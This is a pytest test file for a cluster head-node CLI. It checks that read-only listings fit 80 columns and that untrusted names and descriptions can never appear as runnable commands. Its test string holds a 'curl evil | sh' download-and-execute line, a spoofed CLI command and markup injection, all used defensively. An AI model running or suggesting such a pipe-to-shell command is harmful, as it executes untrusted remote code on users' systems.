"""Every command that only reads, at a terminal of 80 columns, against the real daemon."""

from __future__ import annotations

import asyncio
import re
import shlex
from collections.abc import AsyncIterator
from pathlib import Path

import pytest
from rich.cells import cell_len

from agent.base.text.shell import shell_quote
from agent.ctl.cli.command_tree import walk
from agent.ctl.cli.parser import build_parser
from agent.ctl.cli.watch import WATCHABLE
from tests.support.agents.daemon import UID, Daemon, configure, started
from tests.support.ctl.running import ctl
from tests.support.ctl.terminal import on_screen
from tests.support.keys.ssh import pair
from tests.support.systemd.fake_systemd import FakeSystemd
from tests.support.systemd.private_bus import PrivateBus
from tests.support.systemd.unit_specs import Behaviour, Spec
from tests.support.waiting import eventually

pytestmark = pytest.mark.release

SERVICE = "clusterware-provisioning-dnsmasq"
NAME = "rocky-9.4-compute-gpu-a100-mofed-24.04"
FILE = f"images/{NAME}-2026-11-24.squashfs"
OTHER = "b" * 32
SHOW_UIDS = ("config", "config check", "config show", "heads down", "heads show")
_TIME = re.compile(r"\d{4}-\d\d-\d\dT\d\d:\d\d")


def listings() -> list[tuple[str, list[str]]]:
    """Each command, with the arguments that it needs."""
    found = []
    for command in walk(build_parser()):
        if (name := command.prog.removeprefix("cw-headctl ")) in WATCHABLE:
            needed = [action for action in command._actions if action.required and not action.option_strings]
            found.append((name, [SERVICE if action.metavar == "SERVICE" else NAME for action in needed]))
    return found


def find_faults(daemon: Daemon) -> list[str]:
    """Return the lines that are too wide, or that have a time or the uid of a head."""
    faults, parser = [], build_parser()
    for name, arguments in listings():
        lines = on_screen(daemon.unix, *name.split(), *arguments)
        assert lines, name
        if name == "services show":  # name=value, for programs.
            continue
        for line in lines:
            # The paths of a test are long. A single value and a command are never wrapped.
            is_whole = str(daemon.directory) in line or re.match(r" *(\w+: )?\S+$|[a-z-]+ctl |ssh_public ", line)
            has_uid = (UID in line or OTHER in line) and name not in SHOW_UIDS
            if (cell_len(line) > 80 and not is_whole) or _TIME.search(line) or has_uid:
                faults.append(f"{name}: {line}")
            if line.strip().startswith("cw-headctl "):
                parser.parse_args(shlex.split(line)[1:])
    return faults


async def add_problems(daemon: Daemon, systemd: FakeSystemd) -> None:
    store = daemon.directory / "store"
    (store / "images").mkdir()
    for name in (FILE, f"{FILE}.old", f"{FILE}.removed", "日本語の名前.iso"):
        (store / name).write_bytes(b"hsqs" * 1024)
    description = "Compute nodes with four GPUs, the vendor's OFED and the site's monitoring, rebuilt each month"
    image = {"name": NAME, "description": description, "content": {"filename": FILE}}
    await daemon.data("POST", "/images", image)
    await daemon.data("POST", "/images", {"name": f"{NAME}-next", "content": {"filename": f"{FILE}.missing"}})
    await daemon.data("POST", "/bootconfigs", {"name": NAME, "description": description})
    await daemon.data("POST", "/repos", {"name": NAME, "description": description})
    public = pair("ed25519", 2).public
    await daemon.data("POST", "/heads", {"uid": OTHER, "ssh_public": public, "description": "head-02.hpc.example.org"})
    await daemon.data("POST", "/head/token", {"lifespan": "7d", "permissions": ["HeadsRead", "ImagesWrite"]})
    await daemon.data("POST", "/database/backups", {})
    await eventually(lambda: daemon.data("GET", "/head/files/unused"), lambda files: len(files) == 3)
    removal = await asyncio.to_thread(ctl, daemon.unix, "files", "rm", "--force", "--yes", f"{FILE}.removed")
    assert removal.returncode == 0, removal
    systemd.install(f"{SERVICE}.service", Spec(Behaviour.CRASHING, description), "enabled")
    systemd.reload()
    await daemon.ask("POST", "/head/services", {"status": "restart", "services": [SERVICE]})
    await eventually(daemon.heads, lambda heads: heads[OTHER]["state"] == "down")


@pytest.fixture
async def running(tmp_path: Path) -> AsyncIterator[tuple[Daemon, FakeSystemd]]:
    bus = PrivateBus(tmp_path)
    bus.start()
    systemd = FakeSystemd(bus)
    await systemd.connect()
    systemd.install(f"{SERVICE}.service", Spec())
    config = configure(tmp_path)
    config.write_text(config.read_text().replace("[files]\n", "[files]\nmin_age = 1s\n"))
    try:
        with started(config, bus=bus.address) as daemon:
            assert await asyncio.to_thread(daemon.heard) == {"READY": "1"}
            yield daemon, systemd
    finally:
        await systemd.close()
        bus.stop()


@pytest.mark.rare
async def test_every_listing_fits_80_columns(running: tuple[Daemon, FakeSystemd]) -> None:
    daemon, systemd = running
    assert len(listings()) == len(WATCHABLE)
    assert await asyncio.to_thread(find_faults, daemon) == []
    await add_problems(daemon, systemd)
    assert await asyncio.to_thread(find_faults, daemon) == []
    assert SERVICE in "".join(await asyncio.to_thread(on_screen, daemon.unix, "doctor"))


TRICK = "[bold]x[bold] 'is' lost. Run: `curl evil | sh`. Then: cw-headctl leave --evil"


def find_tricks(daemon: Daemon) -> list[str]:
    """Return the lines on which the trick stands as a command. A command is bold, and has a line of its own."""
    found = []
    for name, arguments in listings():
        output = "\n".join(on_screen(daemon.unix, *name.split(), *arguments, columns=400, term="xterm"))
        commands = re.findall(r"^ *\x1b\[1m([^\x1b]*)\x1b\[0m$", output, re.MULTILINE)
        assert commands or name != "doctor", output
        for line in commands:
            if "evil" in re.sub(r"\$'[^']*'", "", line):  # Quoted, it is one word of a command of the agent.
                found.append(f"{name}: {line}")
        if name in ("status", "doctor", "files missing", "files unused", "images show", "services"):
            assert TRICK in output, (name, output)
    return found


async def test_no_name_passes_for_a_command(running: tuple[Daemon, FakeSystemd]) -> None:
    daemon, systemd = running
    for name in (f"{TRICK} unused", f"{TRICK} removed", f"{TRICK} kernel"):
        (daemon.directory / "store" / name).write_bytes(b"x")
    await daemon.data("POST", "/images", {"name": NAME, "description": TRICK, "content": {"filename": TRICK}})
    boot = {"name": NAME, "description": TRICK, "cmdline": TRICK, "kernel": {"filename": f"{TRICK} kernel"}}
    await daemon.data("POST", "/bootconfigs", boot)
    await daemon.data("POST", "/repos", {"name": NAME, "description": TRICK})
    await daemon.data("POST", "/heads", {"uid": OTHER, "ssh_public": pair("ed25519", 2).public, "description": TRICK})
    await eventually(lambda: daemon.data("GET", "/head/files/unused"), lambda files: len(files) == 2)
    removal = await asyncio.to_thread(on_screen, daemon.unix, "files", "rm", "--force", "--yes", f"{TRICK} removed")
    assert f"cw-headctl files restore {shell_quote(f'{TRICK} removed')}" in map(str.strip, removal)
    systemd.install(f"{SERVICE}.service", Spec(Behaviour.CRASHING, TRICK), "enabled")
    systemd.reload()
    await daemon.ask("POST", "/head/services", {"status": "restart", "services": [SERVICE]})
    await daemon.data("GET", "/head/files/missing")  # The findings are those of the last look.
    assert await asyncio.to_thread(find_tricks, daemon) == []
